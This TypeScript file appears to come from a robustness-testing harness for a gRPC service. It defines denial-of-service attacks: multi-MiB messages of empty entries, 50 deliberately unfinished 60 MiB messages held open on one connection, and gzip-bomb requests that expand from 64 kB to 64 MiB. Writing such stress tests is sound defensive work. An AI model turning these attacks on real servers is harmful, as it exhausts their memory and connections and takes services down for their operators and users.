import { gzipSync } from "node:zlib";
import { setTimeout as sleep } from "node:timers/promises";
import { type Attack, isOver, leftMs, tally, type Target } from "./attack.ts";
import { methods } from "./methods.ts";
import { emptyFields } from "./protobuf.ts";
import { frame, frameHead, openConnections, type RawCall } from "./raw-client.ts";

// Attacks with gRPC messages that are oversized, incomplete, or expensive for their size.

const mebibyte = 1 << 20;

function emptyEntries(mebibytes: number): Attack {
  const count = (mebibytes * mebibyte) / 2 - 8;
  return {
    name: `entries-${mebibytes}`,
    description: `three calls to a controller, each with ${mebibytes} MiB of empty entries`,
    run: (target) =>
      callEach(target, [
        { path: methods.alterPartition, message: emptyFields(3, count) },
        { path: methods.reportLogs, message: emptyFields(4, count) },
        { path: methods.reportDiskUsage, message: emptyFields(5, count) },
      ]),
  };
}

/** Makes all calls concurrently, each on its own connection. */
async function callEach(
  target: Target,
  calls: readonly { readonly path: string; readonly message: Buffer }[],
): Promise<string> {
  const connections = await openConnections(target.controller, calls.length);
  const outcomes = connections.map(async (connection, index) => {
    const { path, message } = calls[index] as (typeof calls)[number];
    const call = connection.call(path);
    await Promise.race([call.send(message), sleep(leftMs(target))]);
    call.end();
    await Promise.race([call.ended, sleep(leftMs(target))]);
    return `${path.split("/").at(-1)} ${call.status ?? "no response"}`;
  });
  return (await Promise.all(outcomes)).join(", ");
}

export const halfMessages: Attack = {
  name: "half-messages",
  description: "one connection starts 50 messages of 60 MiB and never finishes them",
  run: async (target) => {
    const [connection] = await openConnections(target.controller, 1);
    if (connection === undefined) return "refused";
    const chunk = Buffer.alloc(mebibyte);
    const halfSent = async (call: RawCall): Promise<void> => {
      await call.write(frameHead(60 * mebibyte));
      for (let sent = 0; sent < 59 && call.isOpen && !isOver(target); sent++) {
        await Promise.race([call.write(chunk), sleep(leftMs(target))]);
      }
    };
    const calls = Array.from({ length: 50 }, (_, index) =>
      connection.call(index % 2 === 0 ? methods.deliver : methods.alterPartition),
    );
    await Promise.all(calls.map(halfSent));
    await sleep(leftMs(target));
    return tally(calls.map(({ status }) => status));
  },
};

export const gzipRequests: Attack = {
  name: "gzip",
  description: "40 requests of 64 kB that decompress to 64 MiB",
  run: async (target) => {
    const [connection] = await openConnections(target.client, 1);
    if (connection === undefined) return "refused";
    const message = frame(gzipSync(Buffer.alloc(64 * mebibyte - 1)), true);
    const calls = Array.from({ length: 40 }, () =>
      connection.call(methods.identify, { headers: { "grpc-encoding": "gzip" } }),
    );
    for (const call of calls) {
      await call.write(message);
      call.end();
    }
    await Promise.race([Promise.all(calls.map(({ ended }) => ended)), sleep(leftMs(target))]);
    return tally(calls.map(({ status }) => status));
  },
};

export const messageAttacks: readonly Attack[] = [
  emptyEntries(60),
  emptyEntries(1),
  halfMessages,
  gzipRequests,
];
